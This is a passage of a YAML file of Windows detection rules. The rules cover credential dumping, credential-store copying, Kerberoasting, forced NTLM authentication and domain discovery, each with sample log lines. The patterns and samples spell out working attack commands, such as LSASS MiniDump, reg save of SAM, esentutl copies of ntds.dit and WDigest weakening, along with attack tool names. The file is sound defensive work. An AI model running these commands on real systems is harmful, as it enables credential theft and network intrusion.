            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\bcdedit.exe", "CommandLine":"bcdedit /enum"}
        alarms: []

  - id: win-root-certificate-added
    version: 1
    title: Root certificate installed from the command line
    description: >-
      Its owner can impersonate any site and sign programs that this computer trusts. Remove it unless it belongs to your organization.
    severity: medium
    attack: [T1553.004]
    where: >-
      event.action in (process_started, script_run, command_called) and process.command_line like ("*certutil*addstore*root*",
      "*Import-Certificate*Cert:\\\\*\\Root*", "*certmgr*add* root*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\certutil.exe", "CommandLine":"certutil -addstore root a.cer"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\certutil.exe", "CommandLine":"certutil -store root"}
        alarms: []

  - id: win-permissions-opened
    version: 1
    title: Files taken over or opened to everyone
    description: >-
      Intruders change owners and permissions to replace system files or to encrypt data. Check which files are affected.
    severity: low
    attack: [T1222.001]
    where: >-
      event.action == process_started and ((process.executable like ("*\\icacls.exe", "*\\cacls.exe") or labels.original_file_name like
      ("icacls.exe", "cacls.exe")) and process.command_line like ("*Everyone:*F*", "*S-1-1-0:*F*") or (process.executable like
      "*\\takeown.exe" or labels.original_file_name like "takeown.exe") and process.command_line like ("*\\Windows\\\\*", "* /r*",
      "* -r*")) and not process.parent.executable like ("*:\\Program Files*", "*\\msiexec.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\icacls.exe", "CommandLine":"icacls D:\\Data /grant Everyone:F /t"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\icacls.exe", "CommandLine":"icacls D:\\Data"}
        alarms: []

  - id: win-logon-protection-weakened
    version: 1
    title: Protection of credentials weakened in the registry
    description: >-
      The setting keeps passwords in memory, exposes LSASS, or allows logons with a hash or the recovery password. Undo it, and reset the
      accounts that have logged on since.
    severity: high
    attack: [T1112, T1003.001, T1556]
    where: >-
      event.action in (process_started, script_run, command_called) and (((process.executable like "*\\reg.exe" or
      labels.original_file_name like "reg.exe") and process.command_line like ("* add *", "* import *") or process.command_line like
      ("*reg add *", "*reg.exe add *", "*Set-ItemProperty*", "*New-ItemProperty*", "*.SetValue(*")) and process.command_line like
      ("*UseLogonCredential*", "*RunAsPPL* 0*", "*LsaCfgFlags* 0*", "*DisableRestrictedAdmin*", "*DsrmAdminLogonBehavior*",
      "*NoLMHash* 0*", "*\\NetworkProvider\\Order*", "*\\SpecialAccounts\\UserList*") or process.command_line like "*set dsrm password*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\reg.exe",
            "CommandLine":"reg add HKLM\\SYSTEM\\CurrentControlSet\\Control\\SecurityProviders\\WDigest /v UseLogonCredential /d 1"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\reg.exe",
            "CommandLine":"reg query HKLM\\SYSTEM\\CurrentControlSet\\Control\\Lsa /v RunAsPPL"}
        alarms: []

  - id: win-user-protection-weakened
    version: 1
    title: Macro, download or name protection weakened from the command line
    description: >-
      The command allows all macros, turns off SmartScreen or Protected View, or redirects names in the hosts file. Undo it, and check
      what was opened afterward.
    severity: medium
    attack: [T1112, T1685]
    where: >-
      event.action in (process_started, script_run, command_called) and (((process.executable like "*\\reg.exe" or
      labels.original_file_name like "reg.exe") and process.command_line like ("* add *", "* import *") or process.command_line like
      ("*reg add *", "*reg.exe add *", "*Set-ItemProperty*", "*New-ItemProperty*", "*.SetValue(*")) and process.command_line like
      ("*VBAWarnings*", "*AccessVBOM*", "*\\ProtectedView*", "*EnableSmartScreen* 0*", "*SaveZoneInformation*", "*DisableTaskMgr*",
      "*DisableRegistryTools*") or process.command_line like ("*>>*\\drivers\\etc\\hosts*", "*Add-Content *\\drivers\\etc\\hosts*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\reg.exe",
            "CommandLine":"reg add HKCU\\Software\\Microsoft\\Office\\16.0\\Word\\Security /v VBAWarnings /d 1"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\reg.exe",
            "CommandLine":"reg add HKCU\\Software\\Microsoft\\Office\\16.0\\Word\\Options /v Ruler /d 1"}
        alarms: []

  - id: padded-command
    version: 2
    title: Process started with an oversized command line or field
    description: >-
      Padding can evade detection by pushing the significant part of a command line out of the event. Read the full line in event.original,
      or on the host if the event has the tag truncated. Some build tools have very long command lines; add an exception for their hosts.
    severity: medium
    attack: [T1027.010]
    where: event.action == process_started and (tags has field_over_limit or tags has truncated)
    key: ['host.name?'] # The cut can come before the host.
    examples:
      - lines: # A long name in the header sets the same tag as 25 KiB of padding.
          - >-
            <13>Dec  1 10:00:00 pc-7.example a-program-whose-name-is-longer-than-syslog-allows-it-to-be: {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"pc-7.example","event_id":"4688","event_data":{"NewProcessName":"cmd.exe"}},"event":{"code":"4688"}}
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4688,"Channel":"Security","Message":"A new process has been created. cmd.exe      '
        alarms: [pc-7.example]
      - lines:
          - fields: {event.action: process_started, host.name: pc-7.example}
          - '<13>Dec  1 10:00:00 web-1 a-program-whose-name-is-longer-than-syslog-allows-it-to-be: ready'
        alarms: []

  # Credential access

  - id: passwords-dumped
    version: 2
    title: Windows credential dumping (LSASS, SAM or ntds.dit)
    description: >-
      LSASS memory, the SAM hive and ntds.dit contain the credentials of logged-on users, local accounts or the whole domain. Isolate the
      computer, and reset the passwords of everyone who has used it.
    severity: critical
    attack: [T1003.001, T1003.002, T1003.003]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*comsvcs*MiniDump*", "*comsvcs*#24*",
      "*procdump*lsass*", "* -ma lsass*", "*ntdsutil*ifm*create*", "*ntdsutil*ac* i* ntds*", "*sekurlsa::*", "*lsadump::*",
      "*copy *GLOBALROOT*ntds.dit*") or event.action == process_started and process.command_line like ("* save *", "* export *") and
      process.command_line like ("*hklm\\sam*", "*hklm\\security*", "*hkey_local_machine\\sam*", "*hkey_local_machine\\security*"))
    key: [host.name]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\rundll32.exe", "CommandLine":"rundll32 comsvcs.dll, MiniDump 624 C:\\a.dmp full"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\reg.exe", "CommandLine":"reg save HKLM\\SAM C:\\a"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\reg.exe", "CommandLine":"reg.exe save HKEY_LOCAL_MACHINE\\SAM s.hiv"}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\reg.exe", "CommandLine":"reg save HKCU\\Software\\App C:\\app.hiv"}
        alarms: []

  - id: win-process-memory-dumped
    version: 1
    title: Memory of a process dumped
    description: >-
      A diagnostic tool wrote the memory of a process to a file, and that of LSASS contains credentials. Find out which process it was,
      and where the file went.
    severity: high
    attack: [T1003.001]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*lsass*.dmp*", "*Out-Minidump*",
      "*MiniDumpWriteDump*", "*rdrleakdiag*fullmemdmp*", "*sqldumper* 0x01100*", "*Get-Process lsass*") or event.action == process_started
      and process.command_line like "*lsass*" and process.command_line like ("*dump*", "*findstr*", "* find *") or (process.executable
      like "*\\lsass.exe" or labels.original_file_name like "lsass.exe") and process.parent.executable like "*\\lsass.exe" or
      (process.executable like ("*\\createdump.exe", "*\\dumpminitool.exe") or labels.original_file_name like ("createdump.exe",
      "dumpminitool.exe")) and process.command_line like ("* -f*", "*--file*") and not process.parent.executable like "*\\dotnet*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\rdrleakdiag.exe", "CommandLine":"rdrleakdiag /p 624 /fullmemdmp"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\tasklist.exe", "CommandLine":"tasklist /svc"}
        alarms: []

  - id: win-credential-store-copied
    version: 1
    title: SAM, SYSTEM or ntds.dit copied
    description: >-
      These files are locked while Windows runs, so the command takes them from a shadow copy, a backup or the raw disk. Treat all
      passwords in them as stolen.
    severity: high
    attack: [T1003.002, T1003.003, T1006]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*ntds.dit*", "*\\config\\SAM*",
      "*\\config\\SECURITY*", "*/config/SAM*", "*/config/SECURITY*", "*HarddiskVolumeShadowCopy*\\config\\SYSTEM*") and
      process.command_line like ("*copy*", "*esentutl*", "*/vss*", "*Get-Content*", "*wbadmin*") or process.command_line like
      ("*Get-ADDBAccount*", "*Get-ADReplAccount*", "*Get-BootKey*", "*mklink*HarddiskVolumeShadowCopy*") or (process.executable like
      "*\\reg.exe" or labels.original_file_name like "reg.exe") and process.command_line like ("* save *hklm\\system *",
      "* save *hklm\\system\"*", "* save *hkey_local_machine\\system *", "* save *hkey_local_machine\\system\"*") or (process.executable
      like "*\\ntdsutil.exe" or labels.original_file_name like "ntdsutil.exe") and not exists process.command_line)
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\esentutl.exe", "CommandLine":"esentutl /y /vss C:\\Windows\\NTDS\\ntds.dit /d C:\\a"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\esentutl.exe", "CommandLine":"esentutl /mh C:\\Data\\a.edb"}
        alarms: []

  - id: win-shadow-copy-created
    version: 1
    title: Shadow copy created by hand
    description: >-
      A shadow copy gives access to locked files such as the password databases. Check what was read from it, and add an exception for
      your backup.
    severity: medium
    attack: [T1003.003, T1006]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*vssadmin* create shadow*",
      "*shadowcopy call create*", "*Win32_ShadowCopy*.Create(*", "*ntdsutil*snapshot*") or (process.executable like ("*\\diskshadow.exe",
      "*\\vshadow.exe", "*\\ntdsutil.exe") or labels.original_file_name like ("diskshadow.exe", "vshadow.exe", "ntdsutil.exe")) and
      process.parent.executable like ("*\\cmd.exe", "*\\powershell.exe", "*\\pwsh.exe"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\vssadmin.exe", "CommandLine":"vssadmin create shadow /for=C:"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\vssadmin.exe", "CommandLine":"vssadmin list shadows"}
        alarms: []

  - id: win-stored-credentials-listed
    version: 1
    title: Stored passwords listed
    description: >-
      The command shows credentials that Windows, a wireless profile or IIS has saved. Ask the user, and change the passwords that it
      revealed.
    severity: medium
    attack: [T1555.004, T1555]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*cmdkey* /list*", "*cmdkey* -list*",
      "*vaultcmd* /list*", "*vaultcmd* -list*", "*keymgr*KRShowKeyMgr*", "*wlan *key=clear*", "*Credentials.PasswordVault*",
      "*aspnet_regiis* -pd*") or (process.executable like "*\\appcmd.exe" or labels.original_file_name like "appcmd.exe") and
      process.command_line like "* list *" and process.command_line like ("*password*", "*/text:\\**"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmdkey.exe", "CommandLine":"cmdkey /list"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\netsh.exe", "CommandLine":"netsh wlan show interfaces"}
        alarms: []

  - id: win-passwords-searched
    version: 1
    title: Files or registry searched for passwords
    description: >-
      The command looks for passwords in files, in the registry or in group policies. Run the same search, and change what it finds.
    severity: medium
    attack: [T1552.001, T1552.002, T1552.006]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like ("*\\findstr.exe", "*\\find.exe",
      "*\\where.exe") or labels.original_file_name like ("findstr.exe", "find.exe", "where.exe")) and process.command_line like
      ("*passw*", "*unattend*", "*.kdbx*") or (process.executable like "*\\reg.exe" or labels.original_file_name like "reg.exe") and
      process.command_line like "* query *" and process.command_line like ("*passw*", "*\\PuTTY\\Sessions*", "*VNC*", "*\\WinSCP*") or
      process.command_line like ("*Get-GPPPassword*", "*cpassword*", "*dir *passw* /s*", "*dir *.kdbx* /s*", "*dir *unattend.xml* /s*",
      "*dir /s *passw*", "*dir /s *.kdbx*", "*dir /s *unattend.xml*", "*Select-String -Pattern ?passw*", "*\\Panther\\unattend*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\findstr.exe", "CommandLine":"findstr /si password *.xml"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\findstr.exe", "CommandLine":"findstr /i error a.log"}
        alarms: []

  - id: win-browser-secrets-read
    version: 1
    title: Passwords or cookies of a browser copied
    description: >-
      These files hold saved passwords and live sessions. Change the passwords of the user, and end the sessions.
    severity: high
    attack: [T1555.003, T1539]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*\\Login Data*",
      "*\\Network\\Cookies*", "*\\logins.json*", "*\\key4.db*", "*\\cookies.sqlite*") and process.command_line like ("*copy*",
      "*esentutl*", "*Get-Content*", "*sqlite3*", "*ReadAllBytes*") or process.executable like ("*\\chrome.exe", "*\\msedge.exe") and
      process.command_line like "*--remote-debugging-port*" and process.command_line like "*\\User Data*" and process.command_line like
      "*--headless*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd /c copy \"Default\\Login Data\" C:\\a"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\cmd.exe", "CommandLine":"cmd /c copy Default\\Bookmarks C:\\a"}
        alarms: []

  - id: win-private-key-exported
    version: 1
    title: Certificate exported with its key, or requested for another name
    description: >-
      A private key lets its holder log on or sign as the owner, and that of a certificate authority as anyone. Confirm the export, or
      revoke the certificate.
    severity: medium
    attack: [T1552.004, T1649]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like "*certutil*" and process.command_line
      like ("*/exportPFX*", "*-exportPFX*", "*/backupKey*", "*-backupKey*", "*/backup *", "*-backup *",
      "*EDITF_ATTRIBUTESUBJECTALTNAME2*") or process.command_line like ("*Export-PfxCertificate -*", "*(Export-PfxCertificate)*",
      "*Backup-CARoleService *", "*Backup-CARoleService)*", "*certreq*san:upn*", "* request /ca:*/altname*", "* find /vulnerable*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\certutil.exe", "CommandLine":"certutil -exportPFX my 01 a.pfx"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\certutil.exe", "CommandLine":"certutil -store my"}
        alarms: []

  - id: win-service-accounts-listed
    version: 1
    title: Service accounts listed or their tickets requested
    description: >-
      The tickets of accounts with a service principal name can be cracked offline. Look for ticket requests of this user, and give those
      accounts long passwords.
    severity: medium
    attack: [T1558.003, T1087.002]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like "*\\setspn.exe" or
      labels.original_file_name like "setspn.exe") and process.command_line like ("* /q *", "* -q *") or process.command_line like
      ("*setspn* -q *", "*KerberosRequestorSecurityToken*", "*Invoke-Kerberoast*", "*Get-DomainSPNTicket*", "*servicePrincipalName=\\**",
      "*Get-NetUser* -SPN*", "*Get-DomainUser* -SPN*", "*-Filter *ServicePrincipalName -*", "*DoesNotRequirePreAuth -eq*",
      "*-PreauthNotRequired*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\setspn.exe", "CommandLine":"setspn -T corp -Q */*"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\setspn.exe", "CommandLine":"setspn -L web-1"}
        alarms: []

  - id: win-tickets-handled
    version: 1
    title: Kerberos tickets purged, requested or loaded by hand
    description: >-
      Intruders clear and load tickets when they switch to a stolen identity. Check which accounts this computer used next.
    severity: low
    attack: [T1550.003, T1558]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like "*\\klist.exe" or
      labels.original_file_name like "klist.exe") and process.command_line like ("* purge*", "* get *", "* sessions*") or
      process.command_line like ("*.kirbi*", "*KRB5CCNAME*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\klist.exe", "CommandLine":"klist purge"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\klist.exe", "CommandLine":"klist"}
        alarms: []

  - id: win-traffic-captured
    version: 1
    title: Network capture started
    description: >-
      A capture can contain passwords and session tokens. Confirm that someone is troubleshooting, and delete the file afterward.
    severity: medium
    attack: [T1040]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*trace start*capture=yes*",
      "*pktmon* start*", "*Add-NetEventPacketCaptureProvider -*") or (process.executable like ("*\\tshark.exe", "*\\dumpcap.exe",
      "*\\windump.exe", "*\\rawcap.exe") or labels.original_file_name like ("tshark.exe", "dumpcap.exe", "windump.exe", "rawcap.exe")) and
      not process.parent.executable like "*\\wireshark.exe")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\netsh.exe", "CommandLine":"netsh trace start capture=yes"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\netsh.exe", "CommandLine":"netsh trace show status"}
        alarms: []

  - id: win-authentication-forced
    version: 1
    title: Computer made to authenticate to another host
    description: >-
      The command triggers or collects NTLM logons, which can be relayed or cracked. Block the address, and reset the affected account.
    severity: high
    attack: [T1187, T1557.001]
    where: >-
      event.action in (process_started, script_run, command_called) and (process.command_line like ("*Invoke-Inveigh*", "*ntlmrelayx*",
      "*PetitPotam*", "*SpoolSample*") or (process.executable like "*\\rpcping.exe" or labels.original_file_name like "rpcping.exe") and
      process.command_line like ("* /u *NTLM*", "* -u *NTLM*") or (process.executable like "*\\rundll32.exe" or labels.original_file_name
      like "rundll32.exe") and process.command_line like ("*DavSetCookie*/pipe/*", "*DavSetCookie*/print/*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\rpcping.exe", "CommandLine":"rpcping -s 203.0.113.9 -a privacy -u NTLM"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\rpcping.exe", "CommandLine":"rpcping -s dc-1"}
        alarms: []

  # Discovery

  - id: domain-discovery
    version: 1
    title: Windows domain explored from the command line
    description: >-
      Several commands listed the privileges, administrators, controllers or trusts of the domain. Ask the user, and check which process
      started them.
    severity: medium
    attack: [T1087.002, T1482]
    where: >-
      event.action == process_started and process.command_line like ("*whoami* /groups*", "*whoami* /all*", "*whoami* /priv*",
      "*net* group* /dom*", "*net* accounts* /dom*", "*net* localgroup admin*", "*nltest* /dclist*", "*nltest* /domain_trusts*",
      "*setspn* -q *", "*adfind* -*") and not process.executable like "*net1.exe"
    key: [host.name, user.name?]
    distinct: process.command_line
    threshold: 3
    window_seconds: 900
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4688,"Channel":"Security","SubjectUserName":"alice","CommandLine":"whoami /all"}'
          - '{"Hostname":"pc-7.example","EventID":4688,"Channel":"Security","SubjectUserName":"alice","CommandLine":"net group /domain"}'
          - '{"Hostname":"pc-7.example","EventID":4688,"Channel":"Security","SubjectUserName":"alice","CommandLine":"nltest /domain_trusts"}'
        alarms: ['pc-7.example alice']
      - lines:
          - repeat: 5
            line: '{"Hostname":"pc-7.example","EventID":4688,"Channel":"Security","SubjectUserName":"alice","CommandLine":"whoami /groups"}'
        alarms: []

  - id: win-host-explored
    version: 1
    title: Computer explored with many built-in tools
    description: >-
      Five different tools for system, network and account information ran within minutes, as after a break-in. Ask the user, and add an
      exception for inventory scripts.
    severity: medium
    attack: [T1082, T1016, T1057]
    where: >-
      event.action == process_started and process.executable like ("*\\whoami.exe", "*\\hostname.exe", "*\\systeminfo.exe",
      "*\\ipconfig.exe", "*\\arp.exe", "*\\route.exe", "*\\netstat.exe", "*\\nbtstat.exe", "*\\tasklist.exe", "*\\net.exe",
      "*\\quser.exe", "*\\qwinsta.exe", "*\\query.exe", "*\\nltest.exe", "*\\gpresult.exe", "*\\driverquery.exe", "*\\klist.exe",
      "*\\wmic.exe")
    key: [host.name, user.name?]
    distinct: process.executable
    threshold: 5
    window_seconds: 300
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\whoami.exe"}
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\systeminfo.exe"}
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\ipconfig.exe"}
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\netstat.exe"}
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\tasklist.exe"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\ipconfig.exe"}
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\netstat.exe"}
        alarms: []

  - id: win-privileges-listed
    version: 1
    title: Own privileges or logged-on users listed
    description: >-
      Intruders first check what their account may do and who else is on the computer. Look at the parent process and the commands that
      follow.
    severity: low
    attack: [T1033, T1069.001]
    where: >-
      event.action == process_started and ((process.executable like "*\\whoami.exe" or labels.original_file_name like "whoami.exe") and
      process.command_line like ("* /priv*", "* -priv*", "* /all*", "* -all*") or (process.executable like ("*\\quser.exe",
      "*\\qwinsta.exe", "*\\psloggedon.exe", "*\\psloggedon64.exe") or labels.original_file_name like ("quser.exe", "qwinsta.exe",
      "psloggedon.exe", "psloggedon64.exe")) or (process.executable like ("*\\net.exe", "*\\net1.exe") or labels.original_file_name like
      ("net.exe", "net1.exe")) and process.command_line like "* session*")
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\whoami.exe", "CommandLine":"whoami /priv"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\whoami.exe", "CommandLine":"whoami /upn"}
        alarms: []

  - id: win-accounts-listed
    version: 1
    title: Accounts listed from the command line
    description: >-
      A list of local or domain accounts is the basis for guessing passwords and choosing targets. Ask the user, and look at the parent
      process.
    severity: low
    attack: [T1087.001, T1087.002]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like ("*\\net.exe", "*\\net1.exe") or
      labels.original_file_name like ("net.exe", "net1.exe")) and process.command_line like ("* user", "* users", "* user *", "* users *")
      and not process.command_line like ("* /add*", "* /del*", "* /active*", "* /expires*", "*group*") or process.command_line like
      ("*useraccount get*", "*useraccount list*", "*dsquery* user*", "*Get-LocalUser", "*Get-LocalUser *", "*(Get-LocalUser)*",
      "*Get-ADUser*-Filter \\**", "*Get-ADUser): name=\"Filter\"; value=\"\\**", "*Win32_UserAccount*", "*csvde* -f *", "*ldifde* -f *"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net user /domain"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net use"}
        alarms: []

  - id: win-administrators-listed
    version: 1
    title: Groups or their administrators listed
    description: >-
      Intruders look for the accounts that are worth stealing. Ask the user, and look at the parent process.
    severity: low
    attack: [T1069.002, T1069.001]
    where: >-
      event.action in (process_started, script_run, command_called) and ((process.executable like ("*\\net.exe", "*\\net1.exe") or
      labels.original_file_name like ("net.exe", "net1.exe")) and process.command_line like ("* group *", "* localgroup *") and
      process.command_line like ("*admin*", "*Domain C*", "*Remote Desktop*", "*Operators*", "*Exchange*", "*group /do*", "*group  /do*")
      and not process.command_line like ("* /add*", "* /del*") or (process.executable like ("*\\net.exe", "*\\net1.exe") or
      labels.original_file_name like ("net.exe", "net1.exe")) and process.command_line like ("* localgroup", "* group") or
      process.command_line like ("*Get-ADGroupMember*admin*", "*Get-LocalGroupMember*admin*", "*Get-LocalGroup", "*(Get-LocalGroup)*",
      "*Get-ADGroup*-Filter \\**", "*Get-ADPrincipalGroupMembership *", "*dsquery* group*", "*dsget* group*", "*wmic* group get*",
      "*wmic* group list*", "*adminCount=1*"))
    key: [host.name, user.name?]
    examples:
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net group \"Domain Admins\" /domain"}
        alarms: [pc-7.example ann]
      - lines:
          - >-
            {"Hostname":"pc-7.example", "EventID":4688, "Channel":"Security", "SubjectUserName":"ann",
            "NewProcessName":"C:\\Windows\\System32\\net.exe", "CommandLine":"net group Staff /domain"}
        alarms: []

  - id: win-trusts-listed
    version: 1
    title: Domain trusts listed
    description: >-
      Trusts show which other domains an intruder can reach. Ask the user, and look at the parent process.
    severity: low
    attack: [T1482]
    where: >-
